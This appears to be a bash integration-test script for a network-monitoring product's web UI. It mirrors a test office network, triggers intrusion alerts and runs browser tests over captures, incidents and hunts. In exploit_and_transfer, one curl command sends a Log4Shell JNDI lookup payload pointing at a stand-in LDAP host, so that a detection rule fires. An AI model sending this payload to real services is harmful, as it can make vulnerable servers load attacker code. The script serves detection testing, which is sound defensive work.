#!/usr/bin/env bash
# trawlctl ui in Chromium, against the installation of 'dev/test browser': the office of the demo is mirrored to a tap, and
# an alert becomes a capture. Then an analyst goes from other alerts to a connection and its packets, mutes a false
# positive, and follows an intrusion from its notification.
# TRAWL_SCREENSHOTS=DIR keeps the pictures.
set -euo pipefail
PROGRAM=browser
for lib in common process packages tools office analyst; do
  # shellcheck disable=SC1090 # our own libraries
  . "$(dirname "${BASH_SOURCE[0]}")/../lib/$lib.sh"
done

# shellcheck source=browser/shared.sh
. "$DEV_DIR/tests/browser/shared.sh"

NAMESPACE=trawl-system S=$(mktemp -d)
TAP=office-mirror MIRROR_IFACE=span0 CABLE=${MIRROR_PEER}span
EGRESS=$DEV_DIR/../deploy/components/notifications/network.yaml
kube() { "$TRAWL_KUBECTL" --namespace $NAMESPACE "$@"; }

clean_up() {
  set +e
  kube delete capturepolicy/around-severe-alerts networktap/$TAP portmirror/lab-switch-span --ignore-not-found --timeout=60s
  kube delete capturejobs --field-selector spec.tapRef.name=$TAP --timeout=60s
  kube delete -f "$S/switch/secrets.json" --ignore-not-found
  kube delete serviceaccounts,rolebindings ui-admin ui-analyst ui-viewer ui-mirrors --ignore-not-found
  kube delete configmap office-rules --ignore-not-found
  stop_suspects
  if [ -e "$S/trawl.yaml" ]; then
    kube delete -f "$EGRESS"
    configure <"$S/trawl.yaml"
  fi
  office_down "$CABLE"
  ip link delete "$CABLE"
  rm -rf "$S"
} >/dev/null 2>&1
trap clean_up EXIT

start_office() {
  ip link add "$CABLE" type veth peer name $MIRROR_IFACE netns "$NODE_NETNS"
  ip -n "$NODE_NETNS" link set $MIRROR_IFACE up
  office_up "$CABLE"
  office_routeros "$CABLE" "$NODE_NETNS" "${TRAWLCTL%/*}/trawl-testbed"
  kube create -f "$S/switch/secrets.json"
  sed 's/sources: .*/sources: [ether1]/' "$DEV_DIR/../deploy/samples/portmirror.yaml" | kube apply -f -
  kube create configmap office-rules --from-file="$TESTS/office.rules"
  render_office_tap | kube patch --local -f - --type=merge -o json \
    -p '{"spec": {"maxSilence": "24h", "analyzers": {"suricata": {"configMap": {"name": "office-rules"}}}}}' | kube apply -f -
  kube annotate networktap/$TAP trawl.cloud/port-mirror=lab-switch-span
  kube wait portmirror/lab-switch-span --for=condition=MirrorConfigured --timeout=120s
  kube wait networktap/$TAP --for='jsonpath={.status.phase}=Active' --timeout=120s
  arm around-severe-alerts <"$DEV_DIR/analyzers/policy.yaml"
}

capture_upload() {
  local newest='jsonpath={.status.lastCaptureRef.name}'
  sleep 5
  head -c 262144 /dev/urandom >"$S/report.bin"
  office_transfer "$S/report.bin" 9000
  CAPTURE=$(kube wait capturepolicy/around-severe-alerts --for="$newest" --timeout=120s -o "$newest")
  "$TRAWLCTL" -n $NAMESPACE capture watch "$CAPTURE"
}

# A severe alert with references whose flow is archived, and a connection that raises none.
exploit_and_transfer() {
  kube wait capturepolicy/around-severe-alerts --for=condition=FlowsArchived --timeout=120s
  # shellcheck disable=SC2016 # what the rule looks for
  in_office desk curl -fsS -m 5 -o /dev/null -A '${jndi:ldap://203.0.113.66/a}' "http://$WEB/"
  office_transfer "$S/report.bin" 8443
}

# configure: replaces trawl.yaml with standard input, for the operator.
configure() {
  kube patch configmap trawl-config --type=merge -p "$(jq -Rs '{data: {"trawl.yaml": .}}')"
  kube rollout restart deployment/trawl-operator
  kube rollout status deployment/trawl-operator --timeout=120s
}

# The servers of an intruder, a receiver for severe alerts, and a policy that is at its limit.
prepare_incident() {
  start_implant
  kube patch capturepolicy/around-severe-alerts --type=merge -p '{"spec": {"rateLimit": {"maxCapturesPerHour": 1}}}'
  kube apply -f "$EGRESS"
  kube get configmap trawl-config -o 'jsonpath={.data.trawl\.yaml}' >"$S/trawl.yaml"
  printf '\nnotifications: {receivers: [{name: hook, format: json, url: "http://%s:9093", topics: [alerts]}]}\n' "$NODE_IP" |
    cat "$S/trawl.yaml" - | configure
  kube wait configmap/trawl-severe-alerts --for=create --timeout=60s
}

install_modules
start_office
start_suspect
capture_upload
export CAPTURE
for role in admin analyst viewer; do user_kubeconfig "ui-$role" "trawl-$role" >"$S/$role.kubeconfig"; done
kube create rolebinding ui-mirrors --role=port-mirror-viewer --serviceaccount=$NAMESPACE:ui-analyst
status=0
run_tests pages.test.js || status=$?
# Only now, because the tests above count the captures of the policy.
exploit_and_transfer
run_tests search.test.js || status=$?
run_tests shift.test.js || status=$?
prepare_incident
run_tests incident.test.js || status=$?
ask_hostile_name
SEARCHED=cluster run_tests investigation.test.js || status=$?
play_indicators
SEARCHED=cluster run_tests indicators.test.js || status=$?
SEARCHED=cluster run_tests hunt.test.js || status=$?
[ "$status" = 0 ]
